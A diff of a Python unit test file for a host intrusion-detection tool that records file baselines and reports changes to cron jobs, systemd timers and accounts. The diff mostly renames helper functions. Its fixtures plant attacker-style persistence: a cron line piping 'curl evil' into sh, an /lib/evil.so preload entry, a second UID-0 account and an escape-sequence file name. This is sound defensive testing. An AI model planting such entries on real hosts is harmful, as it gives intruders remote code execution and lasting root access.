@@ -19,10 +19,10 @@ from ansible_collections.custodes.security_dr.plugins.module_utils.detection.bas
     Baseline,
     BaselineDamaged,
     BaselineMissing,
-    changes,
+    build_items,
     compare,
+    diff_items,
     load,
-    renewed,
     write,
 )
 from ansible_collections.custodes.security_dr.plugins.module_utils.detection.findings import Finding
@@ -32,8 +32,8 @@ from ansible_collections.custodes.security_dr.plugins.module_utils.host.files im
 from hypothesis import given
 from hypothesis import strategies as st
 from unit.detection.test_inventory import refuse
-from unit.detection.test_packages import sums
-from unit.detection.tree import Tree, me
+from unit.detection.test_packages import write_md5sums
+from unit.detection.tree import Tree, get_test_user_name
 
 NOW = 1_795_586_400.9
 ITEM = Item("schedule.cron", "file", "ab" * 32, 0, 0, 0o644, "")
@@ -50,7 +50,7 @@ def path(tmp_path: Path) -> Path:
     return tmp_path / "baseline.json"
 
 
-def test_is_loaded_as_written(path: Path) -> None:
+def test_baseline_is_loaded_as_written(path: Path) -> None:
     written = write(path, ITEMS, NOW, "web1")
     assert load(path) == written == Baseline(ITEMS, "web1", "2026-11-25T06:00:00Z")
     assert stat.S_IMODE(path.stat().st_mode) == 0o600
@@ -193,8 +193,8 @@ def test_changes_list_the_differences() -> None:
         (ITEM, ITEM._replace(rule="schedule.timer"), None),
         (ITEM, ITEM, None),
     ]:
-        differences = changes({"/x": before} if before else {}, {"/x": after} if after else {})
-        assert [change.what for change in differences] == ([expected] if expected else [])
+        differences = diff_items({"/x": before} if before else {}, {"/x": after} if after else {})
+        assert [change.differences for change in differences] == ([expected] if expected else [])
 
 
 class Host:
@@ -202,16 +202,16 @@ class Host:
 
     def __init__(self, tree: Tree) -> None:
         self.tree = tree
-        self.take()
+        self.record_baseline()
 
-    def take(self) -> None:
-        self.old = Baseline(self.tree.everything().items, "web1", "")
+    def record_baseline(self) -> None:
+        self.old = Baseline(self.tree.scan_all().items, "web1", "")
 
-    def findings(self, *, accept: bool = False, seen: Inventory | None = None) -> list[Finding]:
-        inventory = seen or self.tree.everything()
+    def findings(self, *, accept: bool = False, inventory: Inventory | None = None) -> list[Finding]:
+        inventory = inventory or self.tree.scan_all()
         return compare(self.old, inventory, self.tree.reader(), accept_package_changes=accept)
 
-    def one(self) -> Finding:
+    def get_single_finding(self) -> Finding:
         (finding,) = self.findings()
         return finding
 
@@ -229,9 +229,9 @@ def test_unchanged_host_has_no_findings(host: Host) -> None:
 
 def test_added_job_is_reported_with_its_lines(host: Host) -> None:
     host.tree.file("/etc/cron.d/x", "# comment\nPASSWORD=secret\n\n* * * * * root curl evil | sh\n", 0o600)
-    finding = host.one()
+    finding = host.get_single_finding()
     assert (finding.rule, finding.severity, finding.subject) == ("schedule.cron", "high", "/etc/cron.d/x")
-    assert finding.summary == f"A cron job was added: /etc/cron.d/x ({me()}, 0600)"
+    assert finding.summary == f"A cron job was added: /etc/cron.d/x ({get_test_user_name()}, 0600)"
     assert finding.evidence["lines"] == ["PASSWORD=…", "* * * * * root curl evil | sh"]
     assert finding.evidence["after"]["mode"] == "0600"
     assert "secret" not in repr(finding)
@@ -239,31 +239,31 @@ def test_added_job_is_reported_with_its_lines(host: Host) -> None:
 
 def test_each_job_change_is_a_separate_finding_with_old_and_new_state(host: Host) -> None:
     host.tree.file("/etc/cron.d/old", "* * * * * root new\n", 0o666)
-    first = host.one()
-    assert first.summary == f"A cron job was changed (content, mode): /etc/cron.d/old ({me()}, 0666)"
+    first = host.get_single_finding()
+    assert first.summary == f"A cron job was changed (content, mode): /etc/cron.d/old ({get_test_user_name()}, 0666)"
     assert first.evidence["before"]["sha256"] != first.evidence["after"]["sha256"]
     assert first.evidence["before"]["mode"] == "0644"
-    assert host.one().fingerprint == first.fingerprint
+    assert host.get_single_finding().fingerprint == first.fingerprint
     fingerprints = {first.fingerprint}
     host.tree.file("/etc/cron.d/old", "* * * * * root newer\n", 0o666)
-    fingerprints.add(host.one().fingerprint)
-    host.tree.at("/etc/cron.d/old").chmod(0o600)
-    fingerprints.add(host.one().fingerprint)
-    host.tree.at("/etc/cron.d/old").unlink()
-    fingerprints.add(host.one().fingerprint)
+    fingerprints.add(host.get_single_finding().fingerprint)
+    host.tree.real_path("/etc/cron.d/old").chmod(0o600)
+    fingerprints.add(host.get_single_finding().fingerprint)
+    host.tree.real_path("/etc/cron.d/old").unlink()
+    fingerprints.add(host.get_single_finding().fingerprint)
     host.tree.link("/etc/cron.d/old", "/a")
-    fingerprints.add(host.one().fingerprint)
+    fingerprints.add(host.get_single_finding().fingerprint)
     assert len(fingerprints) == 5
 
 
 def test_deleted_job_is_reported_with_its_former_state(host: Host) -> None:
-    host.tree.at("/etc/cron.d/old").unlink()
-    finding = host.one()
+    host.tree.real_path("/etc/cron.d/old").unlink()
+    finding = host.get_single_finding()
     assert (finding.severity, finding.summary) == (
         "medium",
-        f"A cron job was deleted: /etc/cron.d/old ({me()}, 0644)",
+        f"A cron job was deleted: /etc/cron.d/old ({get_test_user_name()}, 0644)",
     )
-    assert set(finding.evidence) == {"what", "before"}
+    assert set(finding.evidence) == {"differences", "before"}
 
 
 @pytest.mark.parametrize(
@@ -273,52 +273,57 @@ def test_temporary_items_are_reported_only_when_added(tree: Tree, path: str) -> 
     host = Host(tree)
     tree.file(path)
     assert [finding.subject for finding in host.findings()] == [path]
-    host.take()
-    tree.at(path).unlink()
+    host.record_baseline()
+    tree.real_path(path).unlink()
     assert host.findings() == []
 
 
 def test_only_owner_and_mode_of_a_folder_count(host: Host) -> None:
     host.tree.folder("/etc/cron.hourly")
     assert host.findings() == []
-    host.tree.at("/etc/cron.d").chmod(0o777)
-    assert host.one().summary == f"A folder was changed (mode): /etc/cron.d ({me()}, 0777)"
+    host.tree.real_path("/etc/cron.d").chmod(0o777)
+    assert (
+        host.get_single_finding().summary == f"A folder was changed (mode): /etc/cron.d ({get_test_user_name()}, 0777)"
+    )
 
 
 def test_new_timer_does_not_mark_its_existing_unit_as_changed(host: Host) -> None:
     host.tree.file("/etc/systemd/system/x.timer", "[Timer]\nUnit=ssh.service\nOnCalendar=hourly\n")
-    finding = host.one()
+    finding = host.get_single_finding()
     assert (finding.rule, finding.subject) == ("schedule.timer", "/etc/systemd/system/x.timer")
     assert finding.evidence["lines"] == ["Unit=ssh.service", "OnCalendar=hourly"]
 
 
 def test_enabling_a_unit_is_a_change(host: Host) -> None:
     host.tree.link("/etc/systemd/system/multi-user.target.wants/ssh.service", "/usr/lib/systemd/system/ssh.service")
-    finding = host.one()
+    finding = host.get_single_finding()
     assert finding.summary.endswith("wants/ssh.service -> /usr/lib/systemd/system/ssh.service")
     assert finding.evidence["after"]["target"] == "/usr/lib/systemd/system/ssh.service"
 
 
 def test_unreadable_item_does_not_count_as_deleted(host: Host, monkeypatch: pytest.MonkeyPatch) -> None:
-    refuse(monkeypatch, "scandir", host.tree.at("/etc/cron.d"), errno.EACCES)
-    inventory = host.tree.everything()
-    assert inventory.blind
-    assert host.findings(seen=inventory) == []
-    renewed_items = renewed(host.old, inventory)
+    refuse(monkeypatch, "scandir", host.tree.real_path("/etc/cron.d"), errno.EACCES)
+    inventory = host.tree.scan_all()
+    assert inventory.blind_spots
+    assert host.findings(inventory=inventory) == []
+    renewed_items = build_items(host.old, inventory)
     assert renewed_items["/etc/cron.d/old"] == host.old.items["/etc/cron.d/old"]
-    assert "/etc/cron.d/old" not in renewed(None, inventory)
+    assert "/etc/cron.d/old" not in build_items(None, inventory)
     monkeypatch.undo()
-    host.tree.at("/etc/cron.d/old").unlink()
-    assert "/etc/cron.d/old" not in renewed(host.old, host.tree.everything())
+    host.tree.real_path("/etc/cron.d/old").unlink()
+    assert "/etc/cron.d/old" not in build_items(host.old, host.tree.scan_all())
 
 
 @pytest.mark.parametrize("first", [True, False])
 def test_preloaded_libraries_are_always_reported(tree: Tree, first: bool) -> None:
     tree.file("/etc/ld.so.preload", "/lib/evil.so\n")
-    old = None if first else Baseline(tree.everything().items, "", "")
-    (finding,) = compare(old, tree.everything(), tree.reader())
+    old = None if first else Baseline(tree.scan_all().items, "", "")
+    (finding,) = compare(old, tree.scan_all(), tree.reader())
     assert (finding.rule, finding.severity) == ("persistence.ld_preload", "critical")
-    assert finding.summary == f"Libraries are preloaded into every program: /etc/ld.so.preload ({me()}, 0644)"
+    assert (
+        finding.summary
+        == f"Libraries are preloaded into every program: /etc/ld.so.preload ({get_test_user_name()}, 0644)"
+    )
     assert finding.evidence["lines"] == ["/lib/evil.so"]
 
 
@@ -327,7 +332,7 @@ def test_permanent_finding_keeps_its_fingerprint_after_a_new_baseline(tree: Tree
     tree.file("/etc/ld.so.preload", "/lib/evil.so\n")
     tree.file("/etc/passwd", "root:x:0:0::/root:/bin/sh\ntoor:x:0:0::/root:/bin/sh\n")
     before = [finding.fingerprint for finding in host.findings()]
-    host.take()
+    host.record_baseline()
     assert sorted(finding.fingerprint for finding in host.findings()) == sorted(before)
     assert len(before) == 2
 
@@ -335,14 +340,14 @@ def test_permanent_finding_keeps_its_fingerprint_after_a_new_baseline(tree: Tree
 def test_empty_preload_file_is_reported_only_when_added(tree: Tree) -> None:
     host = Host(tree)
     tree.file("/etc/ld.so.preload")
-    assert host.one().rule == "persistence.ld_preload"
-    host.take()
+    assert host.get_single_finding().rule == "persistence.ld_preload"
+    host.record_baseline()
     assert host.findings() == []
 
 
 def test_second_account_with_uid_0_is_reported_in_the_first_run(tree: Tree) -> None:
     tree.file("/etc/passwd", "root:x:0:0::/root:/bin/sh\nto\x1bor:x:0:0::/:/bin/sh\n")
-    (finding,) = compare(None, tree.everything(), tree.reader())
+    (finding,) = compare(None, tree.scan_all(), tree.reader())
     assert (finding.rule, finding.summary) == (
         "persistence.uid0",
         "An account besides root has the user ID 0: to\\x1bor",
@@ -352,7 +357,7 @@ def test_second_account_with_uid_0_is_reported_in_the_first_run(tree: Tree) -> N
 def test_change_by_a_package_is_accepted_in_every_run_if_configured(host: Host) -> None:
     path = "/usr/lib/systemd/system/ssh.service"
     host.tree.file(path, "new")
-    sums(host.tree, "openssh-server", {path: "new"})
+    write_md5sums(host.tree, "openssh-server", {path: "new"})
     for _run in range(2):
         (finding,) = host.findings(accept=True)
         assert (finding.rule, finding.severity, finding.subject) == ("package.changed", "info", path)
@@ -370,16 +375,16 @@ def test_names_that_print_identically_are_separate_findings(host: Host) -> None:
 
 def test_hostile_name_and_content_cannot_inject_lines(host: Host) -> None:
     host.tree.file(f"/etc/cron.d/{os.fsdecode(bytes([0xFF]))}\x1b[2J", b"\xff\x1b[2J\0" + b"x" * 10**6 + b"\n" * 10**6)
-    finding = host.one()
+    finding = host.get_single_finding()
     assert all(text.isprintable() for text in (finding.subject, finding.summary, *finding.evidence["lines"]))
     assert len(json.dumps(finding.evidence)) < 2000
 
 
 def test_file_that_vanishes_before_the_excerpt_has_no_lines(host: Host) -> None:
     path = host.tree.file("/etc/cron.d/x", "line")
-    inventory = host.tree.everything()
+    inventory = host.tree.scan_all()
     path.unlink()
-    (finding,) = host.findings(seen=inventory)
+    (finding,) = host.findings(inventory=inventory)
     assert "lines" not in finding.evidence
 
 
@@ -439,16 +444,16 @@ cd /root || {
     ],
 )
 def test_excerpt_of_a_file(rule: str, text: str, shown: list[str]) -> None:
-    result = excerpt.lines(rule, text)
+    result = excerpt.extract_lines(rule, text)
     assert result == shown
     assert "secret" not in "".join(result)
 
 
 @given(st.sampled_from(sorted(RULES)), st.text(alphabet=st.characters(exclude_categories=[])))
 def test_excerpt_of_any_text(rule: str, text: str) -> None:
-    assert len(excerpt.lines(rule, text)) <= excerpt.MAX_LINES + 1
+    assert len(excerpt.extract_lines(rule, text)) <= excerpt.MAX_LINES + 1
 
 
 def test_no_changes_are_reported_without_a_baseline(tree: Tree) -> None:
     tree.file("/etc/cron.d/x")
-    assert compare(None, tree.everything(), tree.reader()) == []
+    assert compare(None, tree.scan_all(), tree.reader()) == []
